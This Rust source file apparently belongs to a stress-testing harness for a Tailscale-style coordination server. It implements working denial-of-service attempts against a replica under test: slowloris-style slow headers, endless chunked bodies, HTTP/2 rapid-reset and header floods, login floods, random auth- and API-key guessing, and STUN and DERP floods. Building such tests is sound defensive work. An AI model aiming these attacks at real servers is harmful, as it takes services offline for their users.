//! The attacks. Each function is one attempt from one source, and returns what it keeps open.

use std::any::Any;
use std::net::{IpAddr, SocketAddr};

use anyhow::Result;
use bytes::Bytes;
use futures::FutureExt as _;
use futures::future::LocalBoxFuture;
use h2::client::SendRequest;
use http::Request;
use hydrascale_kit::network::address::{CLIENT_PORT, GRPC_PORT, PEER_PORT, RELAY_PORT, STUN_PORT};
use hydrascale_kit::noise::{CAPVER, Connection, Identity, Registration, Server};
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::net::{TcpListener, UdpSocket};
use tokio::task::{JoinSet, yield_now};

type Held = Box<dyn Any>;

/// Way to attack one port.
pub struct Attack {
    /// Name in the report.
    pub name: &'static str,
    /// Port of the replica.
    pub port: u16,
    pub(super) attempt: fn(Victim) -> LocalBoxFuture<'static, Result<Held>>,
}

macro_rules! attacks {
    ($($name:literal, $attempt:ident: $($port:ident)+;)+) => {
        &[$($(Attack {
            name: $name,
            port: $port,
            attempt: |victim| $attempt(victim).boxed_local(),
        },)+)+]
    };
}

/// All attacks.
pub const ATTACKS: &[Attack] = attacks! {
    "silent connections", silent: CLIENT_PORT GRPC_PORT RELAY_PORT PEER_PORT;
    "half-open handshakes", half_open: CLIENT_PORT GRPC_PORT RELAY_PORT PEER_PORT;
    "slow handshakes", slow_handshake: CLIENT_PORT GRPC_PORT RELAY_PORT PEER_PORT;
    "slow request heads", slow_head: CLIENT_PORT GRPC_PORT RELAY_PORT;
    "slow readers", slow_reader: CLIENT_PORT;
    "endless HTTP bodies", endless_body: CLIENT_PORT;
    "unfinished bodies in sessions", unfinished_bodies: CLIENT_PORT;
    "oversized bodies in sessions", oversized_body: CLIENT_PORT;
    "login flood", logins: CLIENT_PORT;
    "guessed auth keys", auth_keys: CLIENT_PORT;
    "guessed API keys", api_keys: CLIENT_PORT GRPC_PORT;
    "HTTP/2 resets in sessions", session_resets: CLIENT_PORT;
    "HTTP/2 resets", resets: GRPC_PORT;
    "HTTP/2 header flood in sessions", session_headers: CLIENT_PORT;
    "HTTP/2 header flood", headers: GRPC_PORT;
    "STUN flood", stun: STUN_PORT;
    "DERP flood", derp: RELAY_PORT;
};

/// Number of requests or datagrams per attempt.
const REPEATS: usize = 200;
/// Valid request of a Tailscale client.
const STUN_REQUEST: &[u8] =
    b"\0\x01\0\x14\x21\x12\xa4\x42tttttttttttt\x80\x22\0\x08tailnode\x80\x28\0\x04\xa4\x59\x5a\xa9";

/// Port under attack, and the source of an attempt.
#[derive(Clone)]
pub(super) struct Victim {
    tls: Server,
    address: SocketAddr,
    source: IpAddr,
    noise_key: [u8; 32],
    /// First message of a TLS client. Repeating it costs the sender nothing.
    client_hello: Bytes,
}

impl Victim {
    pub(super) async fn new(
        named: &Server,
        address: SocketAddr,
        noise_key: [u8; 32],
    ) -> Result<Self> {
        let listener = TcpListener::bind("127.0.0.1:0").await?;
        let recorder = named.at(listener.local_addr()?);
        let record = async {
            let mut hello = Vec::with_capacity(4096);
            listener.accept().await?.0.read_buf(&mut hello).await?;
            anyhow::Ok(hello)
        };
        let (hello, _) = tokio::join!(record, recorder.connect());
        Ok(Self {
            tls: named.at(address),
            address,
            source: address.ip(),
            noise_key,
            client_hello: hello?.into(),
        })
    }

    pub(super) fn with_source(&self, source: IpAddr) -> Self {
        Self { tls: self.tls.with_source(source), source, ..self.clone() }
    }

    /// Sends bytes without TLS.
    async fn send_raw(&self, bytes: &[u8]) -> Result<Held> {
        send(&Server::from(self.address).with_source(self.source), bytes).await
    }

    async fn open_session(&self) -> Result<Connection> {
        let identity = Identity::generate(&mut rand::rng());
        Connection::open(&self.tls, &self.noise_key, &identity, CAPVER).await
    }

    async fn open_http2(&self) -> Result<(SendRequest<Bytes>, Held)> {
        let (requests, connection) = h2::client::handshake(self.tls.connect().await?).await?;
        let mut tasks = JoinSet::new();
        tasks.spawn(connection);
        Ok((requests, Box::new(tasks)))
    }
}

async fn send(server: &Server, bytes: &[u8]) -> Result<Held> {
    let mut wire = server.connect().await?;
    wire.write_all(bytes).await?;
    wire.flush().await?;
    Ok(Box::new(wire))
}

async fn silent(victim: Victim) -> Result<Held> {
    victim.send_raw(b"").await
}

async fn half_open(victim: Victim) -> Result<Held> {
    victim.send_raw(&victim.client_hello).await
}

async fn slow_handshake(victim: Victim) -> Result<Held> {
    victim.send_raw(&victim.client_hello[..100]).await
}

async fn slow_head(victim: Victim) -> Result<Held> {
    let head = format!("GET /key HTTP/1.1\r\nx-padding: {}", "a".repeat(15_000));
    send(&victim.tls, head.as_bytes()).await
}

async fn slow_reader(victim: Victim) -> Result<Held> {
    let request = "GET /api/v1/openapi.json HTTP/1.1\r\nhost: a\r\n\r\n";
    send(&victim.tls, request.repeat(REPEATS).as_bytes()).await
}

async fn endless_body(victim: Victim) -> Result<Held> {
    let paths = ["/verify", "/api/v1/policy/check", "/api/v2/oauth/token"];
    let path = paths[rand::random_range(0..paths.len())];
    let mut wire = victim.tls.connect().await?;
    let head = format!("POST {path} HTTP/1.1\r\nhost: a\r\ntransfer-encoding: chunked\r\n\r\n");
    wire.write_all(head.as_bytes()).await?;
    let chunk = format!("1000\r\n{}\r\n", " ".repeat(0x1000));
    loop {
        wire.write_all(chunk.as_bytes()).await?;
    }
}

async fn unfinished_bodies(victim: Victim) -> Result<Held> {
    send_bodies(&victim, 16, 16_000).await
}

async fn oversized_body(victim: Victim) -> Result<Held> {
    send_bodies(&victim, 1, 2 << 20).await
}

async fn send_bodies(victim: &Victim, count: usize, bytes: usize) -> Result<Held> {
    static ZEROS: [u8; 2 << 20] = [0; 2 << 20];
    let session = victim.open_session().await?;
    let mut open = Vec::new();
    for _ in 0..count {
        let mut requests = session.requests().ready().await?;
        let (response, mut body) = requests.send_request(request(0)?, false)?;
        body.send_data(Bytes::from_static(&ZEROS[..bytes]), false)?;
        open.push((response, body));
    }
    Ok(Box::new((session, open)))
}

async fn logins(victim: Victim) -> Result<Held> {
    let registration = Registration {
        hostname: "stranger".to_owned(),
        routes: vec!["10.0.0.0/8".to_owned(); 1000],
        ..Registration::default()
    };
    register(&victim, &registration).await
}

async fn auth_keys(victim: Victim) -> Result<Held> {
    let registration = Registration { auth_key: guess("auth"), ..Registration::default() };
    register(&victim, &registration).await
}

async fn register(victim: &Victim, registration: &Registration) -> Result<Held> {
    let mut session = victim.open_session().await?;
    for _ in 0..REPEATS {
        let _ = session.register(registration).await;
    }
    Ok(Box::new(session))
}

async fn api_keys(victim: Victim) -> Result<Held> {
    let head = "GET /api/v1/node HTTP/1.1\r\nhost: a\r\nauthorization: Bearer";
    let request = format!("{head} {}\r\n\r\n", guess("api"));
    send(&victim.tls, request.repeat(REPEATS).as_bytes()).await
}

fn guess(kind: &str) -> String {
    let [prefix, secret] = [rand::random::<u64>() >> 16, rand::random()];
    format!("hskey-{kind}-{prefix:012x}-{secret:064x}")
}

async fn session_resets(victim: Victim) -> Result<Held> {
    let session = victim.open_session().await?;
    cancel_requests(session.requests(), 0).await?;
    Ok(Box::new(session))
}

async fn session_headers(victim: Victim) -> Result<Held> {
    let session = victim.open_session().await?;
    cancel_requests(session.requests(), 100).await?;
    Ok(Box::new(session))
}

async fn resets(victim: Victim) -> Result<Held> {
    let (requests, connection) = victim.open_http2().await?;
    cancel_requests(requests, 0).await.map(|()| connection)
}

async fn headers(victim: Victim) -> Result<Held> {
    let (requests, connection) = victim.open_http2().await?;
    cancel_requests(requests, 100).await.map(|()| connection)
}

/// Sends requests with this many headers, and resets each as soon as it is sent.
async fn cancel_requests(mut requests: SendRequest<Bytes>, headers: usize) -> Result<()> {
    for _ in 0..REPEATS {
        requests = requests.ready().await?;
        let (_response, mut body) = requests.send_request(request(headers)?, false)?;
        yield_now().await;
        body.send_reset(h2::Reason::CANCEL);
    }
    Ok(())
}

fn request(headers: usize) -> Result<Request<()>> {
    let mut request = Request::post("https://unused/machine/register");
    for number in 0..headers {
        request = request.header(format!("x-{number}"), "a".repeat(100));
    }
    Ok(request.body(())?)
}

async fn stun(victim: Victim) -> Result<Held> {
    let socket = UdpSocket::bind((victim.source, 0)).await?;
    for _ in 0..REPEATS {
        socket.send_to(STUN_REQUEST, victim.address).await?;
    }
    Ok(Box::new(()))
}

/// Upgrades to DERP, and sends a `ClientInfo` frame that cannot be decrypted.
async fn derp(victim: Victim) -> Result<Held> {
    let upgrade = b"GET /derp HTTP/1.1\r\nhost: a\r\nupgrade: DERP\r\nconnection: Upgrade\r\n\r\n";
    let frame = [&[2, 0, 0, 0, 96][..], &rand::random::<[u8; 32]>().repeat(3)].concat();
    send(&victim.tls, &[&upgrade[..], &frame].concat()).await
}
